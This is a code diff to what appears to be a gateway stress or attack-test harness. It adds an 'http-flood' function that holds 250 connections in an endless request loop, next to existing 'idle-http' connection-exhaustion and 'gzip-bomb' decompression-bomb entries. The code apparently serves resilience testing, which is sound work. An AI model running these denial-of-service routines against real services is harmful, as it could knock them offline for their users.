@@ -141,6 +141,18 @@ def idle_connections(target: Target, *, count: int, request: bytes = b"") -> Non
             pass
 
 
+def http_flood(target: Target) -> None:
+    """Keep hundreds of requests pending that the token's role does not allow."""
+    request = f"GET /v1/records HTTP/1.1\r\nHost: x\r\nAuthorization: Bearer {target.token}\r\n\r\n".encode()
+    with ExitStack() as stack:
+        connections = [stack.enter_context(target.connect()) for _ in range(250)]
+        while True:
+            for connection in connections:
+                connection.sendall(request)
+            for connection in connections:
+                connection.recv(4096)
+
+
 def upload(target: Target, *, member: Callable[[], bytes], copies: int, once: bool = False) -> None:
     """Post a doubly compressed file to the gateway."""
     body = gzip.compress(gzip.compress(member()) * copies)
@@ -189,6 +201,7 @@ ATTACKS = {
     "idle-http": Attack(
         partial(idle_connections, count=1100, request=b"GET /healthz HTTP/1.1\r\nHost: x\r\n\r\n"), is_http=True
     ),
+    "http-flood": Attack(http_flood, "writer", is_http=True),
     "gzip-bomb": Attack(partial(upload, member=lambda: b"\n" * (64 << 20), copies=4), "writer", is_http=True),
 }
 
